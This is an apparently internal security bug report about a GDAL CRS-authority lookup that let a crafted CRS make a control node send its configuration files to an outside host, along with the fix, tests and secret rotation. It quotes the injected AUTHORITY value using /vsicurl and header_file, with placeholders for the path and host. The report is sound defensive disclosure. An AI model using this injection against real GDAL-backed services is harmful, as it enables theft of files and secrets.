# S1: a CRS's authority made a node send out its own files

Found by an outside reviewer of 0.2.0.

**How it showed.** An analyst's polygons had a CRS that ended in `AUTHORITY["/vsicurl?header_fil%65=PATH&url=http","//HOST/a"]`.
The control node sent the lines of its configuration to that host. The CRS of a GeoTIFF or of a stored map did the same, and so did
a file given to `patchcensus run`.

**Cause.** Before it transforms, GDAL joins a CRS's authority and code with a colon and looks that up, as a URL or a file if need be.
Our list of forbidden words knew nothing of this.

**Fix.**

- The lookup is off for the whole process, whatever the environment says. That also covers GDAL's own transformations, as for KML.
- `new_transformation` in `raster/crs/crs_pair.cpp` now makes all of ours. It turns the lookup on if both CRSs have plain words there,
  so datum shifts are chosen as before. It is also on while a user's own VRT is read, so that a warp gives what gdalwarp gives.
- A node calls `confine_gdal`. GDAL then has no HTTP client, no `/vsicurl` or other such handler, and no file outside an import's source.

**Tests.** `Untrusted.NoAuthorityOfACrsIsFetchedOrOpened`, `ConfinedGdal.OpensNoFileAndContactsNoHost` and `tests/cli/test_untrusted_crs.py`.

**Cost.** None that a user can see. PROJ opens files by itself, so for its parameters the list of words in `crs_text.cpp` is the only guard in `run`. A node has [the sandbox](bug-s21-libraries-in-the-node.md) too.

**Renewing the secrets.** The steps in operations.md were tried on one control node and one worker with TLS and a folder as the store. Afterwards the
old tokens and the old key for the ledger were refused, and the maps still worked. `test_leaked_file.py` takes the steps on a real bucket, with new S3 keys.

**Second reader.** Tried the list of words on a cluster. A file's name could follow the null grid, and the node opened it ([X1](bug-x1-after-the-null-grid.md)). The
lookup of authorities was only read.
